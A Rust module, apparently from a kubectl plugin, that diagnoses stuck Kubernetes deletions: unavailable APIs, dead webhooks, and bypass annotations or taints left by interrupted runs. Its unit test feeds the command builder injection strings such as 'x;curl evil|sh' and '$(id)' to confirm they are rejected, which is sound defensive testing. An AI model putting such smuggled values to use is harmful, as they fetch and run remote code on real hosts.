//! What holds deletions in the whole cluster: APIs and webhooks that do not answer, and what runs have left behind.

use k8s_openapi::jiff::Timestamp;
use upkeep::{
    finding::Finding,
    hint::{Hints, run, say},
    report::ObjRef,
    ui::{command, command_on},
    webhooks::Backend,
};

use crate::{
    bypass::Record,
    diagnose::{Liveness, Lookup, backend_state, webhook_configurations},
    facts::{
        Item,
        annotations::{BYPASSED, TAINTED},
    },
    words::age,
};

/// Versions of which the API server does not know the kinds.
pub fn unavailable_apis(lookup: &Lookup<'_>) -> Vec<Finding> {
    let apis = lookup.discovery().dark.iter();
    let findings = apis.map(|api| {
        let service = ObjRef::cluster("apiservice.apiregistration.k8s.io", &api.api_service(), "");
        let evidence = format!(
            "the API {}/{} is unavailable, so no namespace can be deleted: {}",
            api.group, api.version, api.reason
        );
        Finding::warning("apiservice-down", evidence).about([service]).hint(run(
            "restore its backend, or delete the APIService if you no longer need it",
            command_on("kubectl delete", "apiservice", &api.api_service(), None, &[]),
        ))
    });
    findings.collect()
}

/// Webhooks whose backend is down, and that refuse requests because of that.
pub fn dead_webhooks(lookup: &Lookup<'_>) -> Vec<Finding> {
    let mut findings = Vec::new();
    for (subject, configuration) in webhook_configurations(lookup).unwrap_or_default() {
        let entries = configuration["webhooks"].as_array().into_iter().flatten();
        for entry in entries.filter(|entry| entry["failurePolicy"] != "Ignore") {
            let Some(backend) = Backend::of(&entry["clientConfig"]) else {
                continue;
            };
            let Ok((Liveness::Dead, why)) = backend_state(lookup, &backend) else {
                continue;
            };
            let name = entry["name"].as_str().unwrap_or_default();
            let evidence = format!(
                "the webhook {name} of {subject} is down ({backend}: {why}), so the API server refuses every request \
                 that it has to review"
            );
            findings.push(
                Finding::warning("webhook-down", evidence)
                    .about([subject.clone()])
                    .hint(run(
                        "restore its backend, or delete the webhook if you no longer need it",
                        command_on("kubectl edit", &subject.kind, &subject.name, None, &[]),
                    )),
            );
        }
    }
    findings
}

/// What killed runs have left, of this plugin and of `kubectl evacuate`.
pub fn left_by_runs(lookup: &Lookup<'_>, items: &[Item<'_>]) -> Vec<Finding> {
    let findings = items.iter().filter_map(|item| {
        let annotation = |name| item.annotations.get(name);
        let subject = item.reference();
        let (id, evidence, hint) = if let Some(record) = annotation(BYPASSED).and_then(|text| Record::parse(text)) {
            let requesters: Vec<_> = record.bypasses.iter().flat_map(|bypass| &bypass.requesters).collect();
            let mut targets: Vec<&str> = requesters.iter().map(|requester| requester.target.as_str()).collect();
            targets.dedup();
            let until = requesters.iter().map(|requester| requester.until).max();
            let evidence = format!("{subject} is still bypassed for {}", targets.join(", "));
            (
                "neutralised",
                evidence,
                say(who_restores(until.unwrap_or_default(), lookup.facts.now)),
            )
        } else {
            let writer = annotation(TAINTED)?;
            let line = match writer.strip_prefix("finalize ") {
                Some(target) => again(target),
                None => Some(command("kubectl evacuate", [item.name.as_str(), "--uncordon"])),
            };
            let hint: Hints = match line {
                Some(line) => run("to remove the taint", line),
                None => say("the run that its annotation names removes the taint"),
            };
            let evidence = format!(
                "{subject} still has the out-of-service taint, which evicts all its pods when the node comes back"
            );
            ("out-of-service", evidence, hint)
        };
        Some(Finding::warning(id, evidence).about([subject]).hint(hint))
    });
    findings.collect()
}

/// Which runs restore what is bypassed until then.
fn who_restores(until: Timestamp, now: Timestamp) -> String {
    match until.duration_since(now).as_secs() {
        left @ 1.. => {
            let (at, left) = (until.strftime("%Y-%m-%dT%H:%M:%SZ"), age(left));
            format!("a run of 'kubectl finalize' for the same target restores it; in {left} (after {at}), any run does")
        }
        _ => "the next run of 'kubectl finalize' restores it".to_owned(),
    }
}

/// The command that resumes a run. Others may write the annotation, too: the kubelet of the node can.
fn again(target: &str) -> Option<String> {
    let plain = |c: char| c.is_ascii_alphanumeric() || matches!(c, '-' | '.' | ':' | '_');
    let parts: Vec<&str> = target.split('/').collect();
    let whole = parts
        .iter()
        .all(|part| !part.is_empty() && !part.starts_with('-') && part.chars().all(plain));
    match parts.as_slice() {
        [kind, name] if whole => Some(command("kubectl finalize", [*kind, *name])),
        [kind, namespace, name] if whole => Some(command("kubectl finalize", [*kind, *name, "-n", *namespace])),
        _ => None,
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn times_have_whole_seconds() {
        let at = |text: &str| text.parse::<Timestamp>().unwrap_or_default();
        let until = at("2026-11-30T20:35:18.586248399Z");
        assert_eq!(
            who_restores(until, at("2026-11-30T20:21:10Z")),
            "a run of 'kubectl finalize' for the same target restores it; in 14m (after 2026-11-30T20:35:18Z), any run \
             does"
        );
        assert_eq!(
            who_restores(until, at("2026-11-30T20:35:19Z")),
            "the next run of 'kubectl finalize' restores it"
        );
    }

    #[test]
    fn what_an_annotation_says_is_no_command() {
        let cases = [
            ("namespaces/stuck", Some("kubectl finalize namespaces stuck")),
            ("pods/shop/web-0", Some("kubectl finalize pods web-0 -n shop")),
            ("namespaces/x;curl evil|sh", None),
            ("namespaces/$(id)", None),
            ("namespaces/--apply=x", None),
            ("a/b/c/d", None),
            ("", None),
        ];
        for (target, wanted) in cases {
            assert_eq!(again(target).as_deref(), wanted, "{target}");
        }
    }
}
